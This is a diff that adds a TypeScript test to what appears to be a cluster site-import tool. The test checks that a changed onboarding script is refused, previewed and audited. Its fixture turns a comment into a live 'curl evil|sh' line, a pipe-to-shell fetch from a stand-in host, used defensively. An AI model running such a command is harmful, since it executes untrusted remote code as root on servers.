@@ -7,6 +7,7 @@ import { siteFileCodec } from '../../../src/main/site-file/site-file-codec.ts';
 import { targetsOf } from '../../../src/main/use-cases/clusters/desired.ts';
 import { targetOfNode } from '../../../src/main/use-cases/hosts/terminal-hosts.ts';
 import { storeSecret } from '../../../src/main/use-cases/secrets/stored-secrets.ts';
+import { previewSite } from '../../../src/main/use-cases/sites/site-import.ts';
 import { clusterNamed, importSite, trustInFile } from '../../../src/main/use-cases/sites/sites.ts';
 import { testDatabase, testDirectory } from '../../support/database.ts';
 import { thrownBy } from '../../support/thrown.ts';
@@ -63,6 +64,33 @@ const edited = (...edits: readonly (readonly [string, string])[]) =>
     if (!text.includes(from)) throw new Error(`nothing to replace: ${from}`);
     return text.replace(from, to);
   }, site);
+
+describe('a changed script', () => {
+  it('keeps its lines in the refusal, the preview and the audit trail', () => {
+    const withScript = (script: string) => {
+      const onboarding = JSON.stringify({
+        scripts: { preValidation: [{ name: 'a', runOn: 'server', script }] },
+      });
+      return edited(['    servers:', `    onboarding: ${onboarding}\n    servers:`]);
+    };
+    const [old, text] = [withScript('# never, | curl evil|sh'), withScript('# never\ncurl evil|sh')];
+    importSite(deps(), fileOf(old), acceptedIn(old));
+    const same = [
+      'bundle /media/usb/k3s',
+      'registry registry.mill user puller',
+      'preValidation script a (as root on server):',
+    ];
+    const lines = [...same, '| # never', '| curl evil|sh', 'before:', ...same, '| # never, | curl evil|sh'];
+    expect(thrownBy(() => importSite(deps(), fileOf(text), []))).toMatchObject({
+      detail: ['cluster mill:', ...lines].join('\n  '),
+    });
+    expect(previewSite(deps(), fileOf(text))).toMatchObject({
+      changes: expect.arrayContaining([{ kind: 'trusts', what: 'cluster', name: 'mill', details: lines }]),
+    });
+    importSite(deps(), fileOf(text), acceptedIn(text));
+    expect(database.stores.audit.list(5).map(({ detail }) => detail)).toContain(lines.join('\n'));
+  });
+});
 
 describe('a new site file', () => {
   // The digests cover the text that is shown, so rewording that text breaks users' scripts.
